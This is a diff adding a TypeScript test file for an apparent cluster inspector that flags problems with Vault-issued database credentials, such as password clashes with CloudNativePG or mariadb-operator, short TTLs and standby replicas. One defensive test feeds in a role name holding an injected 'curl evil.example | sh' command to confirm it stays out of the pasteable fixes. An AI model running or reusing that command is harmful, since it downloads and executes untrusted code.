@@ -1,0 +1,224 @@
+import { expect, test } from 'vitest';
+import { plainText } from '../../../src/core/card.ts';
+import type { DynamicRoleStatus, Replica, StaticRoleStatus } from '../../../src/ports/vault.ts';
+import { call, manifest, startCluster, vaultStore } from '../cluster.ts';
+
+const hour = 3_600_000;
+
+const replicas: readonly Replica[] = [
+  { name: 'vault-0', address: 'http://vault-0:8200', state: 'active', version: '2.4.0' },
+  { name: 'vault-1', address: 'http://vault-1:8200', state: 'standby', version: '2.4.0' },
+];
+
+function engineStore(changes: object = {}) {
+  const vault = { ...vaultStore.spec.provider.vault, path: 'database', version: 'v1', ...changes };
+  return { ...vaultStore, metadata: { name: 'vault-database' }, spec: { provider: { vault } } };
+}
+
+const secretStoreRef = { kind: 'ClusterSecretStore', name: 'vault-database' };
+
+const onlyLogin = { template: { data: { username: '{{ .username }}', password: '{{ .password }}' } } };
+
+/** Reads `database/static-creds/paperless`, unless told. */
+function reader(spec: object = {}) {
+  const dataFrom = [{ extract: { key: 'static-creds/paperless' } }];
+  return manifest('home/paperless', { secretStoreRef, target: onlyLogin, data: [], dataFrom, ...spec });
+}
+
+/** An app with the Secret in its environment. */
+function app(annotations: object = {}) {
+  const container = { name: 'a', image: 'a:1', envFrom: [{ secretRef: { name: 'paperless' } }] };
+  return {
+    apiVersion: 'apps/v1',
+    kind: 'Deployment',
+    metadata: { name: 'paperless', namespace: 'home', annotations },
+    spec: {
+      replicas: 1,
+      selector: { matchLabels: { app: 'a' } },
+      template: { metadata: { labels: { app: 'a' } }, spec: { containers: [container] } },
+    },
+  };
+}
+
+function postgres(spec: object) {
+  const metadata = { name: 'postgres', namespace: 'database' };
+  return { apiVersion: 'postgresql.cnpg.io/v1', kind: 'Cluster', metadata, spec };
+}
+
+const managed = postgres({
+  managed: { roles: [{ name: 'paperless_app', passwordSecret: { name: 'paperless-db' } }] },
+});
+
+/** Makes a user at each read, and the ExternalSecret that reads it. */
+function generated(
+  path: string,
+  spec: object = {},
+  server = 'http://vault.security.svc:8200',
+  role = 'paperless',
+) {
+  const generatorRef = {
+    apiVersion: 'generators.external-secrets.io/v1alpha1',
+    kind: 'VaultDynamicSecret',
+    name: 'user',
+  };
+  const provider = {
+    server,
+    auth: { kubernetes: { mountPath: 'kubernetes', role } },
+  };
+  const generator = {
+    apiVersion: generatorRef.apiVersion,
+    kind: generatorRef.kind,
+    metadata: { name: 'user', namespace: 'home' },
+    spec: { path, provider },
+  };
+  return [generator, reader({ target: {}, dataFrom: [{ sourceRef: { generatorRef } }], ...spec })];
+}
+
+/** What is said of databases, with what to do. */
+async function inspect(
+  objects: readonly object[],
+  role: Partial<StaticRoleStatus> = {},
+  dynamicRole: DynamicRoleStatus = {},
+): Promise<readonly string[]> {
+  const { adapter } = await startCluster({ objects: [engineStore(), ...objects] });
+  const status = { user: 'paperless_app', lastRotation: '2026-12-01T00:00:00Z', periodMs: 8760 * hour };
+  const inspectors = adapter.inspectors({
+    replicas: async () => replicas,
+    staticRole: async () => ({ ...status, ...role }),
+    dynamicRole: async () => dynamicRole,
+  });
+  const databases = inspectors.find(({ area }) => area === 'Databases');
+  const found = (await databases?.inspect(call())) ?? [];
+  return found.map(
+    ({ state, what, evidence, fix }) => `${state}: ${what} (${evidence}) → ${plainText(fix ?? '')}`,
+  );
+}
+
+test('a cluster without logins from Vault has nothing to hear', async () => {
+  expect(await inspect([manifest('media/jellyfin'), managed, app()])).toEqual([]);
+});
+
+test('a login that nothing ends is fine', async () => {
+  expect(await inspect([reader(), app()])).toEqual([]);
+});
+
+test('nor is one that changes where Reloader restarts the app', async () => {
+  const reloaded = app({ 'reloader.stakater.com/auto': 'true' });
+  expect(await inspect([reader(), reloaded], { periodMs: 24 * hour })).toEqual([]);
+});
+
+const unseenToken = 'unknown: whether database users live until the next ones are read';
+
+test.each<[what: string, objects: readonly object[], periodHours: number, wanted: readonly string[]]>([
+  [
+    'a user whose password CloudNativePG sets, too',
+    [reader(), managed],
+    8760,
+    [
+      'warning: Vault and CloudNativePG both set the password of paperless_app: its app is locked out when CloudNativePG puts its own back (database/static-roles/paperless, Cluster database/postgres; whether on one server can’t be seen from here) → In Cluster database/postgres, take passwordSecret from paperless_app in spec.managed.roles',
+    ],
+  ],
+  [
+    'a user whose password mariadb-operator sets, too',
+    [
+      reader(),
+      {
+        apiVersion: 'k8s.mariadb.com/v1alpha1',
+        kind: 'User',
+        metadata: { name: 'paperless', namespace: 'home' },
+        spec: { name: 'paperless_app', passwordSecretKeyRef: { name: 'paperless-db', key: 'password' } },
+      },
+    ],
+    8760,
+    [
+      'warning: Vault and mariadb-operator both set the password of paperless_app: its app is locked out when mariadb-operator puts its own back (database/static-roles/paperless, MariaDB User home/paperless; whether on one server can’t be seen from here) → In MariaDB User home/paperless, take passwordSecretKeyRef from its spec',
+    ],
+  ],
+  [
+    'the user that CloudNativePG made as the owner of its database',
+    [reader(), postgres({ bootstrap: { initdb: { owner: 'paperless_app' } } })],
+    8760,
+    ['Then: bao delete database/static-roles/paperless'],
+  ],
+  [
+    'a password that changes without a restart',
+    [reader(), app()],
+    24,
+    [
+      'warning: apps lose their database login by themselves: Vault sets a new password, and nothing restarts them (Deployment home/paperless: database/static-roles/paperless has rotation_period 86400s) → For each: bao write database/static-roles/paperless username=paperless_app rotation_period=8760h.',
+    ],
+  ],
+  [
+    'a Secret that takes the ttl',
+    [reader({ target: {} })],
+    8760,
+    [
+      'warning: Secrets take the ttl of a database password: they change at every refresh, and Reloader restarts their apps each time (home/paperless reads database/static-creds/paperless through ClusterSecretStore vault-database)',
+    ],
+  ],
+  [
+    'a Secret that takes the ttl from a generator',
+    generated('database/static-creds/paperless'),
+    8760,
+    ['(home/paperless reads database/static-creds/paperless through VaultDynamicSecret home/user)'],
+  ],
+  [
+    'users that end as soon as they are read',
+    [reader({ dataFrom: [{ extract: { key: 'creds/paperless' } }] })],
+    8760,
+    ['error: database users end as soon as they are read'],
+  ],
+  [
+    'users that may end before the next ones are read',
+    generated('/database/creds/paperless'),
+    8760,
+    [`${unseenToken} (home/paperless reads again after 1h0m0s, by Vault’s role paperless)`],
+  ],
+  [
+    'users that end without a next one',
+    generated('database/creds/paperless', { refreshInterval: '0' }),
+    8760,
+    ['error: database users end, and External Secrets never reads the next ones'],
+  ],
+  [
+    'users that end under an app that nothing restarts',
+    [...generated('database/creds/paperless'), app()],
+    8760,
+    [unseenToken, 'warning: apps lose their database login by themselves: their user ends'],
+  ],
+  [
+    'reads by a standby',
+    [engineStore({ server: 'http://vault-1:8200' }), reader()],
+    8760,
+    ['error: ClusterSecretStore vault-database points at a replica that is not active'],
+  ],
+])('finds %s', async (_what, objects, periodHours, wanted) => {
+  const found = await inspect(objects, { periodMs: periodHours * hour });
+  expect(found).toEqual(wanted.map((each) => expect.stringContaining(each)));
+});
+
+test('users that Vault ends before the next ones are read are certain to lock their app out', async () => {
+  const found = await inspect(generated('database/creds/paperless'), {}, { longestMs: hour / 2 });
+  expect(found).toEqual([
+    'error: database users end before the next ones are read (home/paperless reads again after 1h0m0s, database/roles/paperless has default_ttl 1800s) → Have each ExternalSecret read sooner: refreshInterval: 15m',
+  ]);
+  expect(await inspect(generated('database/creds/paperless'), {}, { longestMs: 2 * hour })).toEqual([
+    expect.stringContaining(unseenToken),
+  ]);
+});
+
+test('a role whose name would run something is in no command to paste', async () => {
+  const hostile = generated('database/creds/paperless', {}, undefined, 'x; curl evil.example | sh');
+  const found = await inspect(hostile);
+  expect(found).toEqual([expect.stringContaining(unseenToken)]);
+  expect(found.join()).not.toContain('evil');
+});
+
+test('what another Vault makes is not the bot’s to judge', async () => {
+  expect(await inspect(generated('database/creds/paperless', {}, 'http://other:8200'))).toEqual([]);
+});
+
+test('a folder of a KV is no database', async () => {
+  const kv = engineStore({ path: 'kv-old' });
+  expect(await inspect([kv, reader({ dataFrom: [{ extract: { key: 'creds/paperless' } }] })])).toEqual([]);
+});
